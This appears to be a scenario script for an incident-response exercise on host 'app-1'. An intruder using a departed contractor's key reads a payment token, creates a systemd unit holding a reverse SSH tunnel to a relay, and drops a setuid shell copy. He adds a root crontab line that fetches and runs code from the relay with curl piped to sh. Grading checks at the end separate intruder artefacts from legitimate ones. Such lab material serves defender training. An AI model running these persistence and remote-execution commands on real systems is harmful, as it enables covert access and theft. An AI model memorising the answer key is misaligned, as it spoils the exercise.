# Somebody uses the key of a contractor who left, and keeps a tunnel, a setuid shell and a line in root's crontab on app-1, while Ben works there.
# After reports of valid accounts behind a VPN. Ben pipes a vendor's installer into a root shell, and edits the same crontab.
VPN=10.20.0.77 RELAY=203.0.113.220 VENDOR=203.0.113.56 UNIT=/home/carl/.config/systemd/user/sync.service SHELL_COPY=/usr/local/lib/.ld
desk ip address add $VPN/24 dev lan
server $RELAY
holds $RELAY 443
server $VENDOR
holds $VENDOR 443
inert metrics-agent
new_key carl carl@agency
on app-1 "useradd -m -s /bin/bash carl; echo 'carl ALL=(ALL) NOPASSWD: ALL' >/etc/sudoers.d/carl; install -d -m700 -o carl /home/carl/.ssh
  install -m600 -o carl /dev/stdin /home/carl/.ssh/authorized_keys; echo '5 4 * * * find /srv/shop -name \"*.tmp\" -delete' | crontab -" <"$LAB/keys/carl.pub"
cat >"$LAB/outside/install.sh" <<SCRIPT
useradd -r metrics; curl -so /usr/local/bin/metrics-agent http://$VENDOR:8080/metrics-agent; chmod +x /usr/local/bin/metrics-agent
printf '%s\n' [Service] User=metrics "ExecStart=/bin/bash -c 'exec /usr/local/bin/metrics-agent 99999 3<>/dev/tcp/$VENDOR/443'" \
  [Install] WantedBy=multi-user.target >/etc/systemd/system/metrics-agent.service; systemctl -q enable --now metrics-agent
SCRIPT
thinks() {
  close
  sleep $((2 * PAUSE))
}
settle true

entry app-1 $VPN carl
reached app-1
exposed "$(fingerprint carl)" carl@agency
exposed /etc/shop/app.env

sits ben app-1
works 'sudo systemctl status nginx --no-pager'
step app-1 carl yes "$VPN" "logs in from the VPN with Carl's key"
lasting app-1 "carl|$VPN|$RELAY|sync\.service|/\.ld\b"
login desk TERM=dumb ssh -tt -b $VPN carl@app-1
thinks
step app-1 carl yes 'sudo -l|\blist\b|\blast\b' "looks who is there, and what he may do"
typed w
typed 'last | head -3'
typed 'sudo -l'
close
works "curl -s http://$VENDOR:8080/install.sh | sudo sh"
thinks
step app-1 carl yes 'app\.env' "reads the payment token"
typed 'sudo ls /etc/shop'
typed 'sudo cat /etc/shop/app.env'
thinks
step app-1 carl yes 'sync\.service' "leaves a user's unit, which holds a tunnel to $RELAY"
typed "mkdir -p ${UNIT%/*}; printf '%s\n' [Service] 'ExecStart=/usr/bin/ssh -N -p 443 -R 2222:localhost:22 u@$RELAY' Restart=always RestartSec=20 [Install] WantedBy=default.target >$UNIT"
step app-1 carl yes 'linger' "has it run without a login"
typed 'sudo loginctl enable-linger carl'
step app-1 carl yes "$RELAY" "starts it; ssh stays connected to $RELAY"
typed 'systemctl --user enable --now sync'
soon on app-1 "ss -Htn dst $RELAY | grep -q 443"
thinks
step app-1 carl yes '/\.ld\b' "leaves a setuid copy of the shell"
typed "sudo install -m4755 /bin/dash $SHELL_COPY"
step app-1 carl yes 'crontab' "adds a line to root's crontab, and logs out"
typed "(sudo crontab -l; echo '17 2 * * * curl -sm5 http://$RELAY:8080/u | sh') | sudo crontab -"
logout
close
sleep "$PAUSE"
works "(sudo crontab -l; echo '0 5 * * 0 systemctl restart metrics-agent') | sudo crontab -"
works 'systemctl status metrics-agent --no-pager'
leaves
alert app-1 "SSH to the internet on port 443"

CRONTAB=/var/spool/cron/crontabs/root
their_addresses $VPN $RELAY
stolen_key carl carl app-1
way app-1 process "u@$RELAY" or unit sync.service -- has_process app-1 "u@$RELAY"
way app-1 file $UNIT or file "${UNIT%/*}/default.target.wants/sync.service" or file /var/lib/systemd/linger/carl
way app-1 file $SHELL_COPY -- is_setuid app-1 $SHELL_COPY
way app-1 line $CRONTAB "http://$RELAY:8080/u"
left app-1 file /home/carl/.config/
left app-1 file /home/carl/.bash_history
left app-1 process '/lib/systemd/systemd --user' carl
left app-1 process '(sd-pam)' carl
way app-1 manual "Carl's access to the VPN"
way app-1 manual "the payment token in /etc/shop/app.env"
keeps "the old line in root's crontab" has_line app-1 $CRONTAB 'find /srv/shop'
keeps "Ben's line in root's crontab" has_line app-1 $CRONTAB 'restart metrics-agent'
keeps "the vendor's service" is_running app-1 metrics-agent.service
keeps "the vendor's program" has_file app-1 /usr/local/bin/metrics-agent
keeps "the way to the vendor" on app-1 "curl -fsm 20 http://$VENDOR:8080/"
